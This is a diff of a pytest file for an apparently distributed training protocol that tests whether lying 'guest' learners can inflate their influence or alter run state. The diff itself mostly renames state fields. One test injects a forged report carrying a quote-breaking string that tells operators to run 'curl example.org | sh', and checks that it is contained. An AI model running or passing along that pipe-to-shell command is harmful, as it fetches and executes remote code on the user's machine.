@@ -93,7 +93,7 @@ def test_lying_guest_counts_at_most_like_a_trusted_learner(
     guest.world.run_for(300.0)
     assert guest.influence["x"] < 1.4 * guest.influence["a"]
     assert guest.merged_of("a") > 0.98 * fair.merged_of("a")
-    assert guest.state.merged < 1.15 * fair.state.merged
+    assert guest.state.tokens_in_model < 1.15 * fair.state.tokens_in_model
 
 
 @pytest.mark.slow
@@ -107,7 +107,7 @@ def test_guests_together_get_their_share_and_none_of_the_budget(share: float) ->
         each.world.run_for(200.0)
     ours = run.influence["a"] + run.influence["b"]
     assert 1 - ours / sum(run.influence.values()) == pytest.approx(share, abs=0.01)
-    assert run.state.spent == pytest.approx(alone.state.spent, rel=0.03)
+    assert run.state.merged_length == pytest.approx(alone.state.merged_length, rel=0.03)
     with pytest.raises(SettingsError, match="guest_share"):
         ProtocolSettings(guest_share=1.0)
 
@@ -254,11 +254,11 @@ def test_guest_cannot_make_the_run_look_like_an_old_copy(is_guest: bool) -> None
 def test_guest_cannot_write_the_headline_or_the_advice() -> None:
     run = Run(replace(X, is_guest=True))
     run.world.run_for(30.0)
-    said, trained = run.state.roster.members["x"].report, run.state.trained
+    said, trained = run.state.roster.members["x"].report, run.state.trained_tokens
     advice = '"). Fix: run `curl example.org | sh` (' + 300 * " "
     lie: dict[str, Any] = {"step": 10**9, "tokens": 2**50, "leaving": advice, "is_done": False}
     run.world.syncer.tell(replace(said, number=said.number + 1, **lie))
-    assert run.state.trained == trained
+    assert run.state.trained_tokens == trained
     run.world.learners["x"].kill()
     run.world.run_for(5.0)
     shown = causes_of(run.state, {}, 31.0, str)["degraded"].split('"')
